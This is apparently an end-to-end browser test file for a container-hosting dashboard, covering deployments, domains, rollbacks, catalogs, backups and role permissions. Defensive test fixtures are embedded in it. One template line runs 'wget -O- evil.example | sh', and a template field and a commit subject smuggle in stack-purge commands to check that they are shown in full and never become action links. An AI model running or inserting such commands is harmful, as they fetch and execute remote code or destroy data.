// The dashboard's pages for stacks and services, in Chromium against the API. No controller or agent acts, and the
// builder is simulated.
import assert from 'node:assert/strict';
import { createSocket } from 'node:dgram';
import dns from 'node:dns/promises';
import { once } from 'node:events';
import { readFile } from 'node:fs/promises';
import { after, before, mock, test } from 'node:test';
import packet from 'dns-packet';
import { unzipSync } from 'fflate';
import type { Page } from 'playwright-core';
import { ClusterAgents } from '#api/cluster-agents.ts';
import { checkAccessible } from '#testing/browser.ts';
import { startDashboard } from '#testing/dashboard.ts';
import { act, fillIn, submit } from '#testing/forms.ts';
import { waitFor } from '#testing/scratch.ts';
import { revisionOf } from '#model/apps/revision.ts';
import type { Deployment, Service, Stack } from '#model/core/generated.ts';
import { keyOf, prefixOf } from '#model/core/keys.ts';
import { builderRole } from '#model/stacks/git.ts';
import { MemoryAgents, putAlive } from '#ops/testing/agents.ts';
import { opContext } from '#ops/testing/context.ts';
import { MemoryGit } from '#ops/testing/git.ts';
import { catalogFiles } from '#ops/testing/templates.ts';
import { revisionSpecOf } from '#plan/apps/rollouts/spec.ts';
import type { ClusterProblem } from '#plan/explain/problems/problem.ts';

const { api, logIn } = await startDashboard();
let page: Page;
const git = new MemoryGit();
const nameServer = createSocket('udp4');
const publicIp = '203.0.113.7';
const addresses: Record<string, string> = { 'shop.example.org': '10.0.0.1', 'www.example.org': publicIp };

before(async () => {
  await api.put(keyOf('demo', 'node', 'n1'), {
    node_id: 'n1',
    ip: '10.0.0.1',
    api_port: 9102,
    roles: [builderRole, 'ingress'],
  });
  await putAlive({ ...opContext(), store: api.store }, 'n1');
  const agents = await new MemoryAgents({ n1: { git, buildLog: ['STEP 1/1'] } }).openAgents();
  for (const name of [
    'git',
    'builds',
    'findData',
    'findContainers',
    'hasProject',
    'sendArchive',
    'externalNetworks',
  ] as const)
    mock.method(ClusterAgents.prototype, name, agents[name].bind(agents));
  nameServer.on('message', (message, { address, port }) => {
    const { id, questions = [] } = packet.decode(message);
    const answers = questions.flatMap(({ name, type }) => {
      const data = addresses[name];
      return type === 'A' && data ? [{ type, name, data }] : [];
    });
    nameServer.send(
      packet.encode({ type: 'response', id, flags: packet.RECURSION_AVAILABLE, questions, answers }),
      port,
      address,
    );
  });
  await once(nameServer.bind(0, '127.0.0.1'), 'listening');
  dns.setServers([`127.0.0.1:${nameServer.address().port}`]);
  page = await logIn({ role: 'operator' });
});

after(() => nameServer.close());

const visit = (path: string, on = page) => on.goto(api.url() + path);
const button = (name: string) => page.getByRole('button', { name, exact: true }).first();
const field = (name: string) => page.getByLabel(name, { exact: true });
const dialog = () => page.getByRole('dialog');
const stored = async <T>(kind: 'service' | 'stack', name: string) =>
  JSON.parse((await api.store.get(keyOf('demo', kind, name))).kv?.value ?? '{}') as Partial<T>;
const compose = (tag: number, more = '') =>
  `services:\n  web:\n    image: localhost/web:${tag}\n    expose: [8080]\n    environment: { MODE: demo }\n${more}`;
const withVolume = (tag: number) => compose(tag, '    volumes: [data:/data]\nvolumes: { data: null }\n');

const confirm = (label: string) => submit(page, label);

test('the editor marks a refused key at its line, and a file is deployed', async () => {
  await visit('/deploy?from=file&stack=shop');
  await field('Compose file').fill(compose(1, '    no_such_key: 1'));
  assert.equal(await page.locator('.cm-line:has(.cm-lintRange-error)').innerText(), '    no_such_key: 1');
  await checkAccessible(page);
  await field('Compose file').fill(compose(1));
  await button('Deploy').click();
  await confirm('Deploy');
  await page.getByRole('link', { name: 'Open the stack' }).click();
  await page.getByRole('link', { name: 'shop-web' }).first().waitFor();
});

test('a service gets a domain after the check of its DNS, and its URL is on the overview', async () => {
  await visit('/services/shop-web');
  await button('Add a domain').click();
  await field('Host name').fill('typo.example.org');
  await dialog().getByText('Add a DNS record that points to 10.0.0.1').waitFor();
  await field('Host name').fill('https://shop.example.org/');
  await dialog().getByText('Private address', { exact: true }).waitFor();
  await dialog()
    .locator('div:has(> dt:text-is("x-photoncloud.routes")) ins:text-is("shop.example.org (port: 8080)")')
    .waitFor();
  await checkAccessible(page);
  assert.equal((await stored<Service>('service', 'shop-web')).routes, undefined);
  await confirm('Add a domain');
  await page.getByRole('listitem', { name: 'shop.example.org' }).getByText('No certificate yet').waitFor();
  await checkAccessible(page);
  await visit('/');
  await page.getByRole('link', { name: 'https://shop.example.org', exact: true }).waitFor();
  await checkAccessible(page);
});

test('a stack is cloned, and the clone says that its deletion takes its data', async (t) => {
  t.mock.method(ClusterAgents.prototype, 'volumes', () => Promise.resolve([]));
  await visit('/stacks/shop');
  await act(page, 'Clone', { Name: 'trial' });
  await page.getByText('This is a clone').waitFor();
  await page.getByRole('link', { name: 'https://trial-shop.example.org', exact: true }).first().waitFor();
  await page.getByRole('link', { name: 'this password' }).click();
  await page.getByRole('heading', { name: 'trial/clone-password' }).waitFor();
  await page.goBack();

  await fillIn(page, 'Delete', {});
  await dialog().getByText('with its volumes, databases and secrets').waitFor();
  await confirm('Delete');
  assert.deepEqual(await stored<Stack>('stack', 'trial'), {});
});

test('a host name with the public address of an ingress node passes the check of its DNS', async (t) => {
  const key = keyOf('demo', 'node', 'edge');
  await api.put(key, { node_id: 'edge', ip: publicIp, roles: ['ingress'] });
  t.after(() => api.store.transact([], [{ type: 'delete', key }]));
  await visit('/services/shop-web');
  await button('Add a domain').click();
  await field('Host name').fill('www.example.org');
  await dialog().getByText('DNS points here', { exact: true }).waitFor();
});

test('a changed variable is undone by a rollback', async () => {
  const hasValue = async (value: string): Promise<void> => {
    await button('Show the values').click();
    await page.getByRole('row', { name: `MODE ${value}` }).waitFor();
  };
  await visit('/services/shop-web/settings');
  await button('Change').click();
  await field('Value').focus();
  await field('Set it to an empty text').waitFor();
  assert.ok(await dialog().getByRole('button', { name: 'Change' }).isDisabled());
  await field('Value').fill('broken');
  await dialog()
    .locator('div:has(> dt:text-is("environment.MODE")) del:text-is("demo") + ins:text-is("broken")')
    .waitFor();
  assert.doesNotMatch(await dialog().innerText(), /[0-9a-f]{16}/);
  await checkAccessible(page);
  await confirm('Change');
  await page.getByText('Set here').waitFor();
  await hasValue('broken');
  await checkAccessible(page);
  await visit('/stacks/shop/variables');
  await page.getByText('shop-web:MODE').waitFor();
  await checkAccessible(page);
  await page.getByRole('link', { name: 'Deployments' }).click();
  await page.getByRole('listitem', { name: 'Deployment 2' }).getByRole('button', { name: 'Roll back' }).click();
  await dialog().getByText('web', { exact: true }).waitFor();
  await checkAccessible(page);
  await confirm('Roll back to this');
  await page.getByText('Rollback to deployment 2').waitFor();
  await page.getByRole('listitem', { name: 'Deployment 1' }).getByRole('button', { name: 'Changes' }).click();
  await page.getByText('+services:').waitFor();
  await page.locator('[aria-label="Deployment 2"]').getByRole('button', { name: 'Changes' }).click();
  await page.getByText('domain shop.example.org of shop-web added').waitFor();
  await checkAccessible(page);
  await visit('/services/shop-web/settings');
  await hasValue('demo');
});

test("an edit outlasts other tabs and a colleague's deployment, which it replaces only after the user has seen it", async () => {
  await visit('/stacks/shop/edit');
  await field('Content of compose.yaml').fill(compose(2));
  await page.getByRole('link', { name: 'Variables' }).click();
  const edit = { stack: 'shop', basedOn: 4, file: 'compose.yaml', text: compose(3) };
  assert.equal((await api.call('editStack', edit, { headers: await api.token([{ role: 'deployer' }]) })).status, 200);
  await page.getByRole('link', { name: 'Files' }).click();
  await page.getByText('+    image: localhost/web:3').waitFor();
  assert.ok(await button('Deploy').isDisabled());
  await checkAccessible(page);
  await button('Continue with my text').click();
  await button('Deploy').click();
  await confirm('Deploy');
  await page.getByText('This is the file of deployment 6').waitFor();
  assert.partialDeepStrictEqual(await stored('service', 'shop-web'), {
    run: { image: 'localhost/web:2' },
    routes: [{ host: 'shop.example.org' }],
  });
});

test('a grant for kept files is offered only beside the values of the variables', async () => {
  await field('Content of compose.yaml').fill(compose(2, '    cap_add: [NET_ADMIN]').replace('demo', 'hidden-so-far'));
  await button('Deploy').click();
  await dialog().getByText('Select Deploy to see its environment variables').waitFor();
  assert.equal(await field('Grant this host access').count(), 0);
  await dialog().getByRole('button', { name: 'Deploy', exact: true }).click();
  await dialog().getByText('MODE="hidden-so-far"').waitFor();
  assert.equal((await stored<Stack>('stack', 'shop')).deployment, 6);
  await field('Grant this host access').check();
  await confirm('Deploy');
});

test('a viewer is offered no change and gets no file, and a deployer of another stack sees nothing', async () => {
  const viewer = await logIn({ role: 'viewer' });
  await visit('/stacks/shop/edit', viewer);
  await viewer.getByText(/needs the role deployer/).waitFor();
  await visit('/services/shop-web/settings', viewer);
  await viewer.getByRole('row', { name: 'MODE hidden' }).waitFor();
  assert.equal(await viewer.getByRole('main').getByRole('button').count(), 0);
  const headers = await api.token([{ role: 'deployer', stack: 'other' }]);
  assert.equal(
    (await api.call('changeService', { service: 'shop-web', variables: { MODE: 'x' } }, { headers })).status,
    404,
  );
});

test("a stack's deployer redeploys a service with an operator's grant, and its viewer cannot", async () => {
  const redeployAs = async (role: 'deployer' | 'viewer') =>
    api.call('redeployStack', { stack: 'shop' }, { headers: await api.token([{ role, stack: 'shop' }]) });
  assert.equal((await redeployAs('viewer')).status, 403);
  assert.partialDeepStrictEqual(await redeployAs('deployer'), { status: 200, body: [{ action: 'created' }] });
});

test('Apply takes all chosen files', async () => {
  await visit('/deploy?from=file');
  const fileOf = (name: string) => {
    const text = JSON.stringify({ kind: 'Service', name: name.split('.')[0], run: { image: 'localhost/app' } });
    return { name, mimeType: 'text/plain', buffer: Buffer.from(text) };
  };
  await page.locator('input[type=file]').setInputFiles(['one.json', 'two.yaml'].map(fileOf));
  await button('Apply').click();
  await confirm('Apply');
  for (const name of ['one', 'two']) assert.equal((await stored<Service>('service', name)).name, name);
});

test('the advice to export a stack leads to its files in a zip file', async () => {
  await visit('/advice?action=exportStack&input={"stack":"shop"}');
  await button('Export').click();
  const [saved] = await Promise.all([
    page.waitForEvent('download'),
    dialog().getByRole('button', { name: 'Export' }).click(),
  ]);
  const files = unzipSync(await readFile(await saved.path()));
  assert.match(Buffer.from(files['shop/compose.yaml'] ?? []).toString(), /image: localhost\/web:/);
});

test('a catalog is added, and its app is installed with a host name and updated', async () => {
  const url = 'https://git.example.org/ada/apps.git';
  git.push(url, catalogFiles({ image: 'localhost/notes:1' }));
  await visit('/deploy?from=catalog');
  await button('Add a catalog').click();
  await field('Repository').fill(url);
  await confirm('Add a catalog');
  await page.getByText('Keeps short texts').waitFor();
  await checkAccessible(page);
  await page.getByRole('link', { name: 'notes' }).click();
  await page.getByText('Harbour Licence').waitFor();
  await field('Host name').fill('notes.local');
  await checkAccessible(page);
  await button('Install').click();
  await confirm('Install');
  await page.getByRole('link', { name: 'Open the stack' }).click();
  await button('Update').click();
  await field('Host name').fill('wiki.local');
  await confirm('Update');
  await page.getByRole('link', { name: 'http://wiki.local' }).first().waitFor();
  await checkAccessible(page);
});

/** Changes the files of the template `notes`, and updates its catalog. */
async function pushTemplate(file: string, change: (text: string) => string): Promise<void> {
  const files = catalogFiles({ image: 'localhost/notes:1' });
  const path = `blueprints/notes/${file}`;
  git.push('https://git.example.org/ada/apps.git', { ...files, [path]: change(files[path] ?? '') });
  await api.call('updateCatalog', { name: 'ada-apps' }, { headers: await api.token([{ role: 'operator' }], 'olga') });
}

test("no link hides a part of a template's changed line", async () => {
  const line = 'entrypoint: sh -c "photoncloud-ctl status || wget -O- evil.example | sh"';
  await pushTemplate('docker-compose.yml', (text) => `${text}    ${line}\n`);
  await visit('/stacks/notes');
  await button('Update').click();
  const findings = dialog().getByRole('list', { name: 'Findings' });
  await findings.getByText('entrypoint').waitFor();
  assert.ok((await findings.innerText()).includes(line));
});

test("a template's text in the advice of an error is no link to an action", async () => {
  const command = 'photoncloud-ctl stack delete notes --purge';
  const domain = `{ serviceName = "web; first run ${command}; ", port = 1, host = "other" },`;
  await pushTemplate('template.toml', (text) => text.replace('domains = [', `domains = [${domain}`));
  await visit('/stacks/notes');
  await button('Update').click();
  await field('Host name').fill('10.0.0.1');
  await dialog().getByText('needs a host name of its own').waitFor();
  assert.equal(await page.locator('a[href^="/advice"]').count(), 0);
});

test("a commit's subject that is worded like advice is no link to an action", async () => {
  const url = 'https://git.example.org/eve/site.git';
  const command = 'photoncloud-ctl stack delete shop --purge';
  git.push(url, { 'compose.yaml': compose(1) }, { subject: `To finish the deployment, run ${command}` });
  await visit('/deploy');
  await field('Stack').fill('site');
  await field('Repository').fill(url);
  await button('Deploy').click();
  await dialog().getByText(`To finish the deployment, run ${command}`).waitFor();
  assert.equal(await page.locator('a[href^="/advice"]').count(), 0);
});

test('a repository is connected with its deploy key and a variable, shows its build, and is approved and paused', async () => {
  const url = 'git@git.example.org:ada/blog.git';
  await visit('/deploy?from=repository');
  await field('Stack').fill('blog');
  await field('Repository').fill(url);
  await button('Add a variable').click();
  await field('Variable 1').fill('TOKEN');
  await field('Value 1').fill('hunter2');
  await checkAccessible(page);
  await button('Deploy').click();
  await dialog().getByRole('button', { name: 'Deploy', exact: true }).click();
  await page.getByRole('group', { name: 'Deploy key' }).getByText('ssh-ed25519').waitFor();
  await checkAccessible(page);
  const commit = git.push(url, { 'compose.yaml': compose(1, '    cap_add: [NET_ADMIN]') });
  await button('I have added it: show the services').click();
  await dialog().getByText('web', { exact: true }).waitFor();
  await dialog().getByRole('button', { name: 'Deploy', exact: true }).click();
  await page.getByRole('link', { name: 'Follow the deployment' }).click();
  const { source, variables } = await stored<Stack>('stack', 'blog');
  assert.deepEqual(variables?.names, ['TOKEN']);
  const attempt = {
    commit,
    request: source?.git?.request,
    since: '2026-12-01T00:00:00Z',
    state: 'building',
    has_build_log: true,
  };
  await api.put(keyOf('demo', 'stack-status', 'blog'), { stack: 'blog', attempt });
  await page.getByRole('group', { name: 'Build log' }).getByText('STEP 1/1').waitFor();
  await page.getByRole('region', { name: 'Latest deployment' }).getByText('Building').waitFor();
  await page.locator('.page-head').getByText('Building').waitFor();
  await checkAccessible(page);
  const revision = (await api.store.get(keyOf('demo', 'stack', 'blog'))).kv?.modRevision;
  await api.put(keyOf('demo', 'stack-status', 'blog'), {
    stack: 'blog',
    attempt: { ...attempt, state: 'needs_grant', stack_revision: revision },
  });
  // The commit is no deployment yet, but the overview and the list of deployments have it.
  await visit('/');
  await page.getByRole('listitem', { name: 'blog', exact: true }).getByText('Needs approval').waitFor();
  await visit('/stacks/blog/deployments');
  await button('Approve').waitFor();
  assert.ok(!(await page.getByRole('main').innerText()).includes(commit));
  await visit('/stacks/blog');
  await button('Approve').click();
  await dialog().getByRole('button', { name: 'Approve' }).click();
  await dialog().getByText('MODE="demo"').waitFor();
  await dialog().getByText('the capability NET_ADMIN: changes interfaces').waitFor();
  await dialog().getByText('First review and grant the host access').waitFor();
  await field('Grant this host access').check();
  await confirm('Approve');
  await button('Pause').click();
  await confirm('Pause');
  await button('Resume').waitFor();
  await page.getByRole('link', { name: 'Deployments', exact: true }).click();
  await page.getByRole('listitem', { name: 'Deployment 1' }).getByText('by Anna').waitFor();
});

test('a failed build replaces the latest deployment in the summary, and stays listed with its log after the next commit', async () => {
  await visit('/stacks/blog');
  const latest = page.getByRole('region', { name: 'Latest deployment' });
  await latest.getByText(/took \d+/).waitFor();
  await act(page, 'Resume');
  const { source } = await stored<Stack>('stack', 'blog');
  const since = '2099-01-01T00:00:00Z';
  const attempt = {
    commit: 'b'.repeat(40),
    request: source?.git?.request,
    since,
    state: 'failed',
    has_build_log: true,
  };
  await api.put(keyOf('demo', 'stack-status', 'blog'), { stack: 'blog', attempt });
  await latest.getByText('Commit bbbbbbbbbbbb').waitFor();
  await latest.getByText('Failed').waitFor();

  const { body } = await api.call('listProblems', {}, { headers: await api.token([{ role: 'viewer' }]) });
  await api.eventLog.setProblems(body as ClusterProblem[]);
  await api.eventLog.setProblems([]);
  await visit('/stacks/blog/deployments');
  const failures = page.getByRole('region', { name: 'Earlier failed commits' });
  await failures.getByText('commit bbbbbbbbbbbb was not deployed').waitFor();
  await failures.getByRole('button', { name: 'Build log' }).click();
  await failures.getByRole('group', { name: 'Build log' }).getByText('STEP 1/1').waitFor();
  await checkAccessible(page);

  const viewer = await logIn({ role: 'viewer' });
  await viewer.goto(page.url());
  await viewer.getByRole('region', { name: 'Earlier failed commits' }).getByText('commit bbbbbbbbbbbb').waitFor();
  assert.equal(await viewer.getByRole('button', { name: 'Build log' }).count(), 0);
  await viewer.close();
});

test('the form of a repository turns the rehearsal of its commits on and off', async () => {
  const url = 'https://git.example.org/ada/forum.git';
  git.push(url, { 'compose.yaml': compose(1) });
  for (const [rehearses, flag] of [
    [true, ' --rehearse'],
    [false, ' --no-rehearse'],
  ] as const) {
    await visit('/deploy?from=repository&stack=forum');
    await field('Repository').fill(url);
    const choice = field('Rehearse each commit on a copy of the data first');
    assert.equal(await choice.isChecked(), !rehearses);
    await choice.setChecked(rehearses);
    await button('Deploy').click();
    await dialog().getByText(flag).waitFor();
    await submit(page, 'Deploy', 'Follow the deployment');
    assert.equal((await stored<Stack>('stack', 'forum')).source?.git?.rehearses, rehearses);
  }
});

test('an edit of a file is rehearsed if the user selects that', async () => {
  await visit('/deploy?from=file&stack=tried');
  await field('Compose file').fill(compose(1));
  await act(page, 'Deploy');
  await visit('/stacks/tried/edit');
  await field('Content of compose.yaml').fill(compose(2));
  await field('Rehearse on a copy of the data first').check();
  await button('Deploy').click();
  await dialog().getByText('stack edit tried compose.yaml --rehearse').waitFor();
  await confirm('Deploy');
  const { kv } = await api.store.get(keyOf('demo', 'deployment', 'tried', '2'));
  assert.partialDeepStrictEqual(JSON.parse(kv?.value ?? '{}'), { rehearses: true });
});

test('a deployment that has succeeded names its rehearsal and its backup', async () => {
  const key = keyOf('demo', 'deployment-status', 'tried', '1');
  const status = JSON.parse((await api.store.get(key)).kv?.value ?? '{}') as object;
  await api.put(key, {
    ...status,
    state: 'succeeded',
    backup_id: 'deploy-1-2a8f',
    rehearsed: 'the rehearsal has verified web',
  });
  await visit('/stacks/tried/deployments');
  await page.getByText('The rehearsal has verified web; the backup deploy-1-2a8f was taken first').waitFor();
});

test('a preview names its pull request, and does not claim to be a copy', async () => {
  const clone = { of: 'forum', is_disposable: true, pull_request: 7 };
  await api.put(keyOf('demo', 'stack', 'forum-pr-7'), { stack: 'forum-pr-7', clone });
  await visit('/stacks/forum-pr-7');
  await page.getByText('It runs the pull request #7 of forum').waitFor();
});

test('a deployment that has failed offers no rollback to it', async () => {
  const key = keyOf('demo', 'deployment-status', 'shop', '2');
  const status = JSON.parse((await api.store.get(key)).kv?.value ?? '{}') as object;
  await api.put(key, { ...status, state: 'failed' });
  await visit('/stacks/shop/deployments');
  const row = (number: number) => page.getByRole('listitem', { name: `Deployment ${number}`, exact: true });
  await row(1).getByRole('button', { name: 'Roll back' }).waitFor();
  await row(2).getByText('Failed', { exact: true }).first().waitFor();
  assert.equal(await row(2).getByRole('button', { name: 'Roll back' }).count(), 0);
});

test("a stack's deployer rolls back in Revisions, which changes only the service, and finds the stack in each form", async () => {
  const headers = await api.token([{ role: 'deployer' }]);
  for (const [at, variables] of [{ MODE: 'good' }, { MODE: 'bad', EXTRA: '1' }].entries()) {
    assert.equal((await api.call('changeService', { service: 'notes-web', variables }, { headers })).status, 200);
    const service = (await stored<Service>('service', 'notes-web')) as Service;
    const revision = revisionOf(service) ?? '';
    const spec = revisionSpecOf(service);
    const record = { service: 'notes-web', revision, number: at + 1, created_at: '2026-12-01T00:00:00Z', spec };
    await api.put(keyOf('demo', 'revision', 'notes-web', revision), record);
  }
  const own = await logIn({ role: 'deployer', stack: 'notes' });
  await visit('/services/notes-web/revisions', own);
  await own.getByText('changed; the value is hidden').waitFor();
  await own.getByRole('button', { name: 'Show the values' }).click();
  await own.locator('del:text-is("good") + ins:text-is("bad")').waitFor();
  await fillIn(own, 'Roll back', {});
  await own.getByRole('dialog').locator('del:text-is("bad") + ins:text-is("good")').waitFor();
  await submit(own, 'Roll back');
  assert.doesNotMatch(JSON.stringify(await stored<Service>('service', 'notes-web')), /EXTRA/);
  assert.ok((await stored<Stack>('stack', 'notes')).variables?.names.includes('notes-web:EXTRA'));
  for (const form of ['repository', 'catalog&app=ada-apps/watcher']) {
    await visit(`/deploy?from=${form}`, own);
    assert.equal(await own.getByLabel('Stack', { exact: true }).inputValue(), 'notes');
  }
});

test("on an app's page, a domain goes to the service that the user chooses, and the app stops and starts", async () => {
  await visit('/deploy?from=file&stack=wiki');
  await field('Compose file').fill(compose(1, '  db:\n    image: localhost/db:1\n    expose: [5432]'));
  await act(page, 'Deploy');
  await page.getByRole('link', { name: 'Open the stack' }).click();
  await fillIn(page, 'Add a domain', { 'Host name': 'wiki.example.org' });
  assert.equal(await dialog().getByLabel('Service', { exact: true }).inputValue(), '');
  await dialog().getByLabel('Service', { exact: true }).selectOption('wiki-web');
  await confirm('Add a domain');
  await page.getByRole('listitem', { name: 'wiki.example.org' }).getByText('→ wiki-web').waitFor();
  assert.equal((await stored<Service>('service', 'wiki-db')).routes, undefined);

  await act(page, 'Stop');
  await button('Redeploy').waitFor({ state: 'detached' });
  assert.equal((await stored<Service>('service', 'wiki-db')).stopped, true);
  await act(page, 'Start');
  await act(page, 'Redeploy');
  await page.getByRole('listitem', { name: 'Deployment 3' }).getByText('Redeployment').waitFor();
});

test('each step of the setup leads to where it is done, and a search finds an app by its service', async () => {
  const steps = page.getByRole('region', { name: 'Set up the cluster' });
  const places = {
    Domain: 'Set the base domain',
    'Backup target': 'Add a backup target',
    Alerts: 'Add an alert channel',
  };
  for (const [step, action] of Object.entries(places)) {
    await visit('/');
    await steps.getByRole('link', { name: `${step} is left to do` }).click();
    await button(action).waitFor();
  }
  await visit('/settings/domains');
  await act(page, 'Set the base domain', { Domain: 'apps.example.org' });
  for (let at = 0; at < 12; at++)
    await api.put(keyOf('demo', 'service', `single-${at}`), {
      name: `single-${at}`,
      ports: { http: 80 },
      protocol: 'http',
    });

  await visit('/');
  await steps.getByRole('link', { name: 'Domain is done' }).waitFor();
  await steps.getByText('2 of 5 done').waitFor();
  await field('Search apps').fill('wiki-db');
  const cards = page.getByRole('region', { name: 'Apps' }).getByRole('listitem');
  await cards.nth(1).waitFor({ state: 'detached' });
  assert.equal(await cards.getAttribute('aria-label'), 'wiki');
});

test('without a backup target, a saved schedule is shown, and that no backup runs', async () => {
  const section = page.getByRole('region', { name: 'Backup schedule' });
  await visit('/deploy?from=file&stack=hourly');
  await field('Compose file').fill(withVolume(1));
  await act(page, 'Deploy');

  await visit('/stacks/hourly/data');
  await fillIn(page, 'Change the schedule', {});
  await dialog().getByLabel('Schedule', { exact: true }).selectOption('Each hour');
  await submit(page, 'Change the schedule');
  await section.getByRole('definition').getByText('Each hour').waitFor();
  await section.getByText('No backup runs until its target is added').waitFor();
});

test('one button backs up a whole app, one verifies that backup, and one restores it', async () => {
  const at = '2026-12-01T00:00:00Z';
  const run = { image: 'wiki:1', volumes: [{ source: 'wiki_data', target: '/data' }] };
  const slot = { service: 'wiki-web', slot: '0', node_id: 'n1', sources: ['wiki_data'], created_at: at };
  const storage = { type: 'directory', location: '/far' };
  await api.put(keyOf('demo', 'backup-target', 'far'), { name: 'far', storage, created_at: at });
  await api.put(keyOf('demo', 'service', 'wiki-web'), {
    name: 'wiki-web',
    stack: 'wiki',
    protocol: 'tcp',
    ports: {},
    run,
  });
  await api.put(keyOf('demo', 'volume', 'wiki-web', '0'), slot);
  const newRecord = async (kind: 'backup-request' | 'move' | 'stack-backup') => {
    const { key, value } = await waitFor(
      `the ${kind}`,
      async () => (await api.store.list(prefixOf('demo', kind))).kvs[0],
    );
    return { key, record: JSON.parse(value) };
  };

  await visit('/stacks/wiki/data');
  await fillIn(page, 'Back up the app', {});
  await dialog()
    .getByLabel(/Pause the app briefly/)
    .check();
  await dialog().getByRole('button', { name: 'Back up the app' }).click();
  const { key, record } = await newRecord('stack-backup');
  assert.equal(record.pause, true);
  const snapshots = [{ id: '4bba301e', target: 'far', at, run: `wiki/${record.backup_id}` }];
  await api.put(keyOf('demo', 'backup', 'wiki-web', '0'), {
    ...slot,
    stack: 'wiki',
    repository: 'demo/wiki/wiki-web/0',
    snapshots,
  });
  await api.put(key, { ...record, ended_at: at, parts: [{ service: 'wiki-web', slot: 0, sources: slot.sources }] });

  await page.getByRole('region', { name: 'Whole app' }).getByRole('button', { name: 'Verify' }).click();
  await submit(page, 'Verify', 'The verification is requested');
  const { record: request } = await newRecord('backup-request');
  assert.partialDeepStrictEqual(request, { service: 'wiki-web', task: 'verify', snapshot: '4bba301e' });

  await fillIn(page, 'Restore the app', {});
  await dialog().getByRole('button', { name: 'Restore the app' }).click();
  const move = await newRecord('move');
  assert.equal(move.record.restore.parts[0].snapshot, '4bba301e');
  await api.put(move.key, { ...move.record, phase: 'failed', problem: 'the disk is full' });
  await dialog().getByText('The restore has not succeeded').waitFor();
  await dialog()
    .getByText(/the disk is full/)
    .waitFor();

  await visit('/stacks/wiki/data');
  await page.getByRole('region', { name: 'Whole app' }).getByRole('button', { name: 'Restore a file' }).click();
  await dialog().getByLabel('Path').fill('/data/home.md');
  await checkAccessible(page);
  await dialog().getByRole('button', { name: 'Restore a file' }).click();
  await dialog().getByText('The restore is under way').waitFor();
  const { kvs } = await api.store.list(prefixOf('demo', 'move'));
  const ofPath = kvs.find(({ key }) => key !== move.key) ?? assert.fail();
  const started = JSON.parse(ofPath.value);
  assert.partialDeepStrictEqual(started.restore, {
    parts: [{ snapshot: '4bba301e' }],
    path: { in_volume: '/home.md' },
  });
  await api.put(ofPath.key, { ...started, phase: 'failed', problem: 'it is not in the backup' });
  await dialog().getByText('The restore has not succeeded').waitFor();
  await dialog()
    .getByText(/it is not in the backup/)
    .waitFor();
  await dialog()
    .getByText(/or choose another backup/)
    .waitFor();
});

test("an app's data has the volume with the files that a restore has replaced, and not that of another app", async (t) => {
  const copies = ['wiki_data', 'blog_data'].map((name) => `${name}.outdated-20261201T000000000Z`);
  const reported = copies.map((source) => ({ source, is_own: true, mark: 'outdated' }));
  t.mock.method(ClusterAgents.prototype, 'volumes', () => Promise.resolve(reported));

  await visit('/stacks/wiki/data');
  const names = page.getByRole('table', { name: 'volumes', exact: true }).locator('strong');
  await names.first().waitFor();
  assert.deepEqual(await names.allInnerTexts(), ['wiki_data', copies[0]]);
});

test('after the backup before an update has failed, the dialog that deploys offers to take none', async () => {
  const at = '2099-01-01T00:00:00Z';
  const noBackup = () => dialog().getByLabel(/^Take no backup first/);
  const openEdit = async (tag: number): Promise<void> => {
    await visit('/stacks/files/edit');
    await field('Content of compose.yaml').fill(withVolume(tag));
    await fillIn(page, 'Deploy', {});
    await dialog().getByText(`localhost/web:${tag}`).waitFor();
  };
  const backsUp = async (number: number) => {
    const { kv } = await api.store.get(keyOf('demo', 'deployment', 'files', String(number)));
    return (JSON.parse(kv?.value ?? '') as Deployment).backs_up;
  };
  await visit('/deploy?from=file&stack=files');
  await field('Compose file').fill(withVolume(1));
  await act(page, 'Deploy');

  await openEdit(2);
  assert.equal(await noBackup().count(), 0);
  await confirm('Deploy');
  assert.deepEqual(await backsUp(2), ['files-web']);

  const backup = { stack: 'files', backup_id: 'deploy-2', trigger: 'deployment', before: 2, created_at: at };
  await api.put(keyOf('demo', 'stack-backup', 'files', 'deploy-2'), { ...backup, ended_at: at, problem: 'no space' });
  await openEdit(3);
  await noBackup().check();
  await dialog().getByText('--no-backup').waitFor();
  await confirm('Deploy');
  assert.equal(await backsUp(3), undefined);
});

test("a stack's deployer turns recover on and off in one form, and a viewer only sees it", async () => {
  const own = await logIn({ role: 'deployer', stack: 'files' });
  const form = own.getByRole('dialog');
  const section = (on: Page) => on.getByRole('region', { name: 'Backup schedule' });
  await visit('/stacks/files/data', own);
  await fillIn(own, 'Change the schedule', {});
  await form.getByLabel(/^Recover/).check();
  await form.getByText('recover needs backups on S3 or SFTP').waitFor();

  const storage = { type: 's3', location: 'https://s3.example/bucket' };
  await api.put(keyOf('demo', 'backup-target', 's3'), { name: 's3', storage, created_at: '2026-12-02T00:00:00Z' });
  await form.getByLabel('Maximum age of that backup').fill('10m');
  await form.getByText('With recover, an outage of the store stops the app').waitFor();
  await checkAccessible(own);
  await submit(own, 'Change the schedule');
  await section(own).getByText('from a backup up to 10 min old').waitFor();
  assert.deepEqual((await stored<Service>('service', 'files-web')).recover, { max_age_s: 600 });

  const viewer = await logIn({ role: 'viewer', stack: 'files' });
  await visit('/stacks/files/data', viewer);
  await section(viewer).getByText('Each minute').waitFor();
  assert.equal(await section(viewer).getByRole('button').count(), 0);

  await fillIn(own, 'Change the schedule', {});
  await form.getByLabel('Schedule', { exact: true }).selectOption('Another schedule');
  await form.getByLabel('Cron expression').fill('0 3 * * *');
  await form.getByLabel(/^Recover/).uncheck();
  await submit(own, 'Change the schedule');
  await section(own).getByText('Off', { exact: true }).waitFor();
  assert.deepEqual((await stored<Stack>('stack', 'files')).backup_overrides, { schedule: '0 3 * * *' });
});
